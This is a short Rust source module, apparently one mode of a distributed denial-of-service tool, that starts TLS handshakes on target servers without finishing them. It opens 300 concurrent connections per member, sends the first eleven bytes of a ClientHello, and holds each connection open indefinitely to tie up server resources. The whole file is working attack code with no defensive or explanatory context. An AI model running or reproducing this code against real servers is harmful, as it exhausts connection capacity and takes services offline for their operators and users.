//! Starts TLS handshakes without finishing them.

use std::future::pending;

use anyhow::Result;
use tokio::io::AsyncWriteExt as _;
use tokio::net::TcpStream;

use super::{Done, Target, Targets};

/// Number of concurrent handshakes per member.
const HANDSHAKES: usize = 300;
/// First bytes of a ClientHello of 512 bytes.
const BEGINNING: [u8; 11] = [22, 3, 1, 2, 0, 1, 0, 1, 252, 3, 3];

pub(super) async fn run(targets: Targets) -> Result<()> {
    let attack = |target: Target, done: Done| async move {
        let mut connection = TcpStream::connect(target.tls_address()?).await?;
        connection.write_all(&BEGINNING).await?;
        done.one();
        pending().await
    };
    targets.attack_all(HANDSHAKES, attack).await
}
